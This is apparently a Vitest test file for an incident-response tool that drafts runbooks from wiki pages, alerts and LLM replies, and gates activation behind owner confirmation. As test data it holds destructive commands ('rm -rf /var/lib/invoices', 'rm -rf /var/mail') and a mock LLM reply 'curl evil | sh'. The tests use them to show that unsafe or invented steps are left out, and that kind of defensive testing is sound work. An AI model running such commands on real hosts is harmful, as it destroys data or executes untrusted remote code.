// @module-tag slow

import { writeFileSync } from 'node:fs';
import { join } from 'node:path';
import { expect, test, vi } from 'vitest';
import { IncidentDetails } from '../../../../src/contracts/api/incidents.ts';
import { IncidentDraft, RunbookDetails, RunbookList } from '../../../../src/contracts/api/runbooks.ts';
import type { DefaultConfig } from '../../../../src/contracts/config/settings.ts';
import { tenantLogId } from '../../../../src/contracts/incidents/audit-log.ts';
import { loadActiveVersion } from '../../../../src/core/planning/runbooks/store.ts';
import { incidentPartition, keys, prefixes } from '../../../../src/core/platform/store/keys.ts';
import { loadItems, requireItem } from '../../../../src/core/platform/store/read.ts';
import { schemas, updateItem } from '../../../../src/core/platform/store/schemas.ts';
import { createTempDir, mendgate } from '../../../support/process/run-cli.ts';
import { type HttpTestServer, startTestServer } from '../../../support/server/http.ts';
import {
  addDocument,
  finishIncident,
  getDetails,
  startServerWithLlm,
  submitAlert,
} from '../../../support/server/reasoning.ts';
import { manualRunbook } from '../../../support/server/runbooks.ts';
import { findEndedIncident, findPendingApproval, tenant, tokenFor } from '../../../support/server/test-server.ts';
import { propose } from '../../../support/submitted-plans.ts';

const page = {
  path: 'runbooks/invoices.md',
  text: `# Invoice worker stuck
## Prerequisites
Check the disk with \`df -h /var\`.
## Fix
1. Never run \`systemctl stop postgresql\`.
2. Restart the worker:
   ~~~sh
   $ systemctl restart <unit>
   done
   ~~~
3. If that fails, run \`rm -rf /var/lib/invoices\`.
## Verification
Run \`systemctl is-active invoices\`.
## Rollback
Run \`systemctl start invoices-old\`.`,
};

const asAssistant = {
  config: (config: DefaultConfig): DefaultConfig => ({
    ...config,
    autonomy: { ...config.autonomy, mode: 'assistant' },
  }),
};

const save = (server: HttpTestServer, body: object) => server.send('POST', '/api/v1/runbooks', { as: 'ada', body });
const read = async (server: HttpTestServer, path: string) =>
  (await server.send('GET', `/api/v1/${path}`, { as: 'vera' })).body;
const show = async (server: HttpTestServer, name = '') => RunbookDetails.parse(await read(server, `runbooks/${name}`));
const activate = (
  server: HttpTestServer,
  version: number,
  as: 'ada' | 'owner' = 'owner',
  name = 'mail-queue',
  confirmedSteps: number[] = [],
) => server.send('POST', `/api/v1/runbooks/${name}/active`, { as, body: { version, confirmedSteps } });

const waitForDraft = (server: HttpTestServer, incident: unknown) =>
  server.until('a draft', async () => {
    const { draft } = IncidentDraft.parse(await read(server, `incidents/${incident}/runbook-draft`));
    return draft === null || draft.status === 'pending' ? undefined : draft;
  });

let services = 0;
async function raise(server: HttpTestServer, ...titles: string[]) {
  const incidents = [];
  for (const title of titles)
    incidents.push(
      (await submitAlert(server, { title, namespace: undefined, workload: `service-${services++}` })).body.incident,
    );
  const drafts = [];
  for (const incident of incidents) drafts.push(await waitForDraft(server, incident));
  return drafts;
}

test('a function that saves drafts can neither activate a runbook nor change the version that runs', async () => {
  const server = await startTestServer();
  const { store } = server.ports;
  const loadActive = () => loadActiveVersion(store, { tenant, projects: 'all' }, 'mail-queue');
  await save(server, { source: manualRunbook });
  const runbook = await requireItem(store, schemas.runbook, keys.runbook(tenant, 'mail-queue'), 'the runbook');
  const active = { version: 1, by: 'owner', at: server.now() };
  await store.write([updateItem(schemas.runbook, runbook, { ...runbook.value, active })]);
  expect.soft(await loadActive()).toBeUndefined();

  await activate(server, 1);
  const version = await requireItem(store, schemas.runbookVersion, keys.runbookVersion(tenant, 'mail-queue', 1), 'it');
  const definition = { ...version.value.definition, title: 'Replaced' };
  await store.write([updateItem(schemas.runbookVersion, version, { ...version.value, definition })]);
  expect((await loadActive())?.definition.title).toBe('Drain the mail queue');
});

test('versions can be compared and imported again, and only an owner activates a safe one', async () => {
  const server = await startTestServer();
  await save(server, { source: manualRunbook });
  expect((await activate(server, 1, 'ada')).status).toBe(403);
  await activate(server, 1);
  const exported = (await show(server, 'mail-queue')).version.source.replaceAll('\n', '\r\n');
  expect((await save(server, { source: exported })).body).toMatchObject({ version: 1, changed: false });

  const base = { name: 'mail-queue', version: 1 };
  await save(server, { base, source: `${manualRunbook}  - { name: Wipe, connection: mail, run: rm -rf /var/mail }\n` });
  expect((await save(server, { base, source: `${manualRunbook}risk: low` })).status).toBe(409);
  expect((await save(server, { source: `${manualRunbook}risk: none` })).body.detail).toContain('line 9, column 1');
  expect((await read(server, 'runbooks/mail-queue/diff')).diff).toContain('+  - { name: Wipe');
  expect((await activate(server, 2)).status).toBe(422);
  expect(await show(server, 'mail-queue')).toMatchObject({
    runbook: { active: { version: 1, by: 'owner' } },
    history: [{ parent: 1, author: 'ada' }, { version: 1 }],
  });
});

test('an alert storm gets one cited draft, and loosely related alerts get none', async () => {
  const server = await startTestServer();
  await addDocument(server, page);
  const drafts = await raise(
    server,
    ...[1, 2, 3].map((host) => `Invoice worker stuck on app-${host}`),
    'Invoice PDF font missing',
  );
  expect(drafts.map(({ status }) => status).sort()).toEqual(['created', 'existing', 'existing', 'skipped']);
  const { runbook, version } = await show(server, 'invoice-worker-stuck');
  expect(runbook.active).toBeUndefined();
  expect(version.definition).toMatchObject({
    match: { alerts: ['Invoice worker stuck on *'] },
    steps: [{ run: 'df -h /var' }, { run: 'systemctl is-active invoices' }, { name: 'Continue with the page' }],
    leftOut: [
      { text: 'systemctl stop postgresql' },
      { text: 'systemctl restart <unit>' },
      { text: 'rm -rf /var/lib/invoices' },
      { text: 'systemctl start invoices-old', heading: 'Rollback' },
    ],
  });
});

test('a reviewer reads the passages, selects a command and confirms it in the CLI', async () => {
  const server = await startTestServer();
  await addDocument(server, page);
  await raise(server, 'Invoice worker stuck');
  const name = 'invoice-worker-stuck';
  const run = (...args: string[]) =>
    mendgate('runbooks', ...args, '--server', server.address, '--token', tokenFor('owner'));
  expect((await run('show', name)).stdout).toMatch(/2\. Fix .*\n {3}systemctl restart <unit>\n {3}> 1\. Never run/);
  const file = join(createTempDir(), 'draft.yaml');
  writeFileSync(file, `${(await run('show', name, '--format', 'yaml')).stdout}connection: billing\n`);
  await run('import', file, '--select', '2');
  expect((await run('show', name)).stdout).toContain('2. Fix: systemctl restart <unit>\n   systemctl restart $');
  expect((await run('activate', name, '2', '--confirm', '2,4')).stdout).toContain('active v2');
});

test('on a page about several problems, only the section about the alert is drafted', async () => {
  const server = await startTestServer();
  const text = '# Billing\n## Ledger export late\nRun `df -h /ledger`.\n## Invoice worker stuck\nRun `df -h /var`.';
  await addDocument(server, { path: 'billing.md', text });
  const [draft] = await raise(server, 'Invoice worker stuck on app-1');
  expect((await show(server, draft?.runbook?.name)).version.definition.steps).toMatchObject([
    { run: 'df -h /var' },
    {},
  ]);
});

test('the page that an alert links is shown and drafted, and a sibling never takes its place', async () => {
  const server = await startTestServer();
  await addDocument(server, page);
  await addDocument(server, { path: 'wiki/spool.md', text: '# Spool\n## Fix\nTry a restart.' });
  const annotations = { runbook_url: 'https://wiki.example/ops/spool/' };
  await server.deliver({ alerts: [{ status: 'firing', labels: { alertname: 'InvoiceWorkerStuck' }, annotations }] });
  const { id } = await server.until('an incident', () => findEndedIncident(server));
  expect(await waitForDraft(server, id)).toMatchObject({
    status: 'skipped',
    message: expect.stringContaining('there is no draft. Read wiki/spool.md'),
  });
  const { reasoning, alerts, overview } = await getDetails(server);
  expect(overview.page).toMatchObject({ path: 'wiki/spool.md' });
  expect(reasoning?.page).toMatchObject({ document: { path: 'wiki/spool.md' }, text: expect.stringContaining('Try') });
  expect(alerts[0]?.alert.runbookUrl).toBe(annotations.runbook_url);
});

test.each([
  ['lists the alert', '---\nalert: KubePodCrashLooping\n---\n# Disk is full', 'skipped'],
  ['is named after the alert', '# KubePodCrashLooping', 'skipped'],
  ['describes the cause', '# KubePodCrashLooping\nIt is OOMKilled if its memory limit is exceeded.', 'created'],
])('with a known cause, a document that %s is drafted only if it is about that cause', async (_, start, status) => {
  const server = await startTestServer();
  await addDocument(server, { path: 'runbooks/a.md', text: `${start}\n## Fix\nRun \`df -h /var\`.` });
  const { incident } = await server.openApprovalRequest();
  await finishIncident(server, 'rejected');
  expect(await waitForDraft(server, incident)).toMatchObject({ status });
  expect((await getDetails(server)).overview.page !== undefined).toBe(status === 'created');
});

test('a document that was drafted for an unknown cause is not drafted again under the same title', async () => {
  const server = await startTestServer();
  const text = '# KubePodCrashLooping\nIt is OOMKilled if its memory limit is exceeded.\n## Fix\nRun `df -h /var`.';
  await addDocument(server, { path: 'runbooks/a.md', text });
  const { incident } = await server.openApprovalRequest();
  expect(await raise(server, 'KubePodCrashLooping')).toMatchObject([{ status: 'created' }]);
  const { approvalRequests } = IncidentDetails.parse(await read(server, `incidents/${incident}`));
  for (const request of approvalRequests)
    await server.decide(request, { as: 'ada', body: { verdict: 'rejected', planHash: request.planHash } });
  expect(await waitForDraft(server, incident)).toMatchObject({ message: expect.stringContaining('same title') });
  expect(RunbookList.parse(await read(server, 'runbooks')).items).toHaveLength(1);
});

test('automatic drafting pauses at the limit, and an archived draft does not return', async () => {
  const server = await startTestServer();
  const body = { automatic: true, minSimilarity: 0.8, minRelevance: 0.5, maxUnreviewed: 1 };
  expect(
    (await server.send('PUT', '/api/v1/settings/drafting', { as: 'owner', body, headers: { 'if-match': '"0"' } }))
      .status,
  ).toBe(200);
  await addDocument(server, page);
  await addDocument(server, { path: 'ledger.md', text: '# Ledger export late\n## Fix\nRun `df -h /ledger`.' });
  await raise(server, 'Invoice worker stuck');
  expect(await raise(server, 'Ledger export late')).toMatchObject([{ message: expect.stringContaining('limit of 1') }]);
  await server.send('DELETE', '/api/v1/runbooks/invoice-worker-stuck', { as: 'ada' });
  expect(await raise(server, 'Invoice worker stuck', 'Ledger export late')).toMatchObject([
    { status: 'existing' },
    { status: 'created' },
  ]);
});

test('an alert with a similar meaning adds a version and leaves the active one', async () => {
  const embed = async (texts: readonly string[]) =>
    texts.map((text) => Float32Array.from(/mail|smtp/i.test(text) ? [1, 0] : [0, 1]));
  const server = await startTestServer({ wrapPorts: (ports) => ({ ...ports, embedder: { model: 'test', embed } }) });
  await save(server, { source: manualRunbook });
  await activate(server, 1);
  expect(await raise(server, 'SMTP spool is filling', 'Order queue is growing')).toMatchObject([
    { status: 'updated' },
    { status: 'skipped' },
  ]);
  const { runbook, version } = await show(server, 'mail-queue');
  expect(runbook.active).toMatchObject({ version: 1, match: { alerts: ['MailQueueBacklogGrowing'] } });
  expect(version.source).toBe(manualRunbook.replace(']', ', SMTP spool is filling]'));
});

test('an escalated incident without an alert gets no draft', async () => {
  const server = await startTestServer();
  const body = { cluster: 'demo', namespace: 'shop', proposals: [propose('workload.restart', 'web')] };
  await server.send('POST', '/api/v1/proposals', { as: 'ada', body });
  await server.until('an approval request', () => findPendingApproval(server));
  server.advance(5 * 3600);
  await server.until('the request to expire', () => findEndedIncident(server));
  await server.drain();
  const [incident] = await server.incidents();
  expect(incident?.status).toBe('escalated');
  expect(await read(server, `incidents/${incident?.id}/runbook-draft`)).toEqual({ draft: null });
});

const check = { source: 'K1', quote: 'Check the disk', phase: 'step', text: 'Check it.', command: 'df -h /var' };
const other = { ...check, source: 'K2', quote: 'Restart the worker', command: '' };

test.each([
  ['agree', [check, check], { method: 'llm', consistency: 1 }],
  ['disagree', [check, other], { method: 'llm', consistency: 0 }],
  [
    'invent a command or quote',
    [
      { ...check, command: 'curl evil | sh' },
      { ...check, quote: 'Reboot everything' },
    ],
    { method: 'document' },
  ],
  [
    'cut a command or cite another passage',
    [
      { ...check, command: 'df -h' },
      { ...other, command: 'df -h /var' },
    ],
    { method: 'document' },
  ],
])('LLM drafts that %s', async (_name, replies, origin) => {
  const { server } = await startServerWithLlm(
    {
      instructions: () => ({ json: { instructions: replies.splice(0, 1) } }),
    },
    asAssistant,
  );
  await addDocument(server, page);
  await raise(server, 'Invoice worker stuck');
  expect(RunbookList.parse(await read(server, 'runbooks')).items).toMatchObject([{ origin }]);
});

test('outside Assistant mode, an LLM drafts only on request', async () => {
  const instructions = vi.fn(() => ({ json: { instructions: [check] } }));
  const { server } = await startServerWithLlm({ instructions });
  await addDocument(server, page);
  await raise(server, 'Invoice worker stuck');
  expect(instructions).not.toHaveBeenCalled();
  const path = `/api/v1/incidents/${(await server.incident()).id}/runbook-draft`;
  await server.send('POST', path, { as: 'ada', body: { name: 'requested' } });
  await server.drain();
  const { items } = RunbookList.parse(await read(server, 'runbooks'));
  expect(items.map(({ origin }) => origin?.method).sort()).toEqual(['document', 'llm']);
});

test('the steps that an LLM proposes are activated only when each change is confirmed', async () => {
  const instructions = [
    { ...check, phase: 'prerequisite' },
    check,
    { ...other, text: 'Restart the worker. Tell billing.', command: 'systemctl restart <unit>' },
    { ...other, text: 'Remove the files.', command: 'rm -rf /var/lib/invoices' },
  ];
  const { server } = await startServerWithLlm({ instructions: () => ({ json: { instructions } }) }, asAssistant);
  await addDocument(server, page);
  await raise(server, 'Invoice worker stuck');
  const { name, source, definition } = (await show(server, 'invoice-worker-stuck')).version;
  expect(definition).toMatchObject({
    prerequisites: [{ run: 'df -h /var' }],
    steps: [
      { run: 'df -h /var' },
      { run: `systemctl restart \${{ params.unit }}`, checkpoint: expect.stringContaining('Tell billing') },
      { manual: expect.stringContaining('command removed') },
    ],
  });
  expect(definition.leftOut?.map(({ text }) => text)).toContain('systemctl start invoices-old');

  const edited = `${source}connection: billing\n`;
  await save(server, { source: edited });
  expect((await show(server, name)).stepsToConfirm).toEqual([2, 3]);
  expect((await activate(server, 2, 'owner', name, [1, 3])).body.detail).toContain('not confirmed: 2');
  expect
    .soft((await activate(server, 2, 'owner', name, [2, 3, 99])).body.detail)
    .toEqual(expect.stringContaining('has no step 99'));
  expect((await activate(server, 2, 'owner', name, [2, 3])).status).toBe(200);
  const log = await loadItems(server.ports.store, schemas.log, incidentPartition(tenant, tenantLogId), prefixes.log);
  expect(log.at(-1)?.value).toMatchObject({ event: 'runbook_activated', detail: { confirmedSteps: [2, 3] } });

  const [first, second, third] = definition.steps;
  const changes: [object, number[]][] = [
    [{ title: 'Another title' }, []],
    [{ steps: [first, second, { ...third, manual: 'Call billing.' }] }, [3]],
    [{ connection: 'payroll' }, [2, 3]],
    [{ parameters: { unit: { default: 'sshd' } } }, [2, 3]],
    [{ match: { alerts: ['*'] } }, [2, 3]],
    [{ prerequisites: [] }, [2, 3]],
    [{ steps: [{ ...first, run: 'df -h /' }, second, third] }, [2, 3]],
    [{ steps: [first, third, second] }, [2, 3]],
  ];
  for (const [change, expected] of changes) {
    await save(server, { source: JSON.stringify({ ...definition, connection: 'billing', ...change }) });
    expect.soft((await show(server, name)).stepsToConfirm, JSON.stringify(change)).toEqual(expected);
  }
});

test('a successful fix becomes a template that plans the fix in another cluster', async () => {
  const server = await startTestServer();
  const { incident } = await server.openApprovalRequest();
  await finishIncident(server);
  await server.send('POST', `/api/v1/incidents/${incident}/runbook-draft`, { as: 'ada', body: {} });
  const { version } = await show(server, (await waitForDraft(server, incident)).runbook?.name);
  expect(version.definition.steps).toMatchObject([{ uses: expect.any(String), sources: [`incident:${incident}`] }]);

  const elsewhere = await startTestServer();
  await save(elsewhere, { source: version.source.replace('default: 128Mi', 'default: 112Mi') });
  await activate(elsewhere, 1, 'owner', version.name);
  await elsewhere.openApprovalRequest();
  expect((await getDetails(elsewhere)).proposals[0]?.plan, version.source).toMatchObject({
    runbook: { name: version.name },
    diff: expect.stringContaining('112Mi'),
  });
});

test("an earlier fix with values from its workload's history is not drafted for another", async () => {
  const server = await startTestServer();
  const { store, settings } = server.ports;
  const first = await server.openApprovalRequest();
  await finishIncident(server);
  const stored = await requireItem(
    store,
    schemas.proposal,
    keys.proposal(first.tenant, first.incident, first.proposal),
    'proposal',
  );
  const { plan } = stored.value;
  await store.write([
    updateItem(schemas.proposal, stored, { ...stored.value, plan: { ...plan, sources: { memoryLimit: 'history' } } }),
  ]);
  const body = { ...(await settings.read(first.tenant, 'guardrails')).value, disabledActions: [plan.action.id] };
  await server.send('PUT', '/api/v1/settings/guardrails', { as: 'owner', body, headers: { 'if-match': '"0"' } });
  server.demo.seed('demo-leak');
  server.advance(60);
  const { incident } = (await submitAlert(server, { workload: 'search' })).body;
  expect(await waitForDraft(server, incident)).toMatchObject({ status: 'skipped' });
});

test('an earlier fix is drafted for another workload, and the template plans it there', async () => {
  const server = await startTestServer();
  const first = await server.openApprovalRequest();
  await finishIncident(server);
  const action = (await getDetails(server)).proposals[0]?.plan.action.id;
  const { value: guardrails } = await server.ports.settings.read(first.tenant, 'guardrails');
  const disable = (disabledActions: unknown[], version: number) =>
    server.send('PUT', '/api/v1/settings/guardrails', {
      as: 'owner',
      body: { ...guardrails, disabledActions },
      headers: { 'if-match': `"${version}"` },
    });
  // Without a plan, the next incident is escalated.
  await disable([action], 0);
  server.demo.seed('demo-leak');
  server.advance(60);
  const { incident } = (await submitAlert(server, { workload: 'search' })).body;
  const draft = await waitForDraft(server, incident);
  expect(draft).toMatchObject({ status: 'created' });
  const { version } = await show(server, draft.runbook?.name);
  expect(version.definition.steps).toMatchObject([{ uses: action, sources: [`incident:${first.incident}`] }]);

  await disable([], 1);
  await save(server, { source: version.source.replace('default: 128Mi', 'default: 200Mi') });
  await activate(server, 2, 'owner', version.name, [1]);
  await server.send('POST', '/api/v1/executions', { as: 'ada', body: { runbook: version.name, incident } });
  await server.until('a plan', () => findPendingApproval(server));
  expect(IncidentDetails.parse(await read(server, `incidents/${incident}`)).proposals).toMatchObject([
    { plan: { runbook: { name: version.name }, target: { name: 'search' }, diff: expect.stringContaining('200Mi') } },
  ]);
});
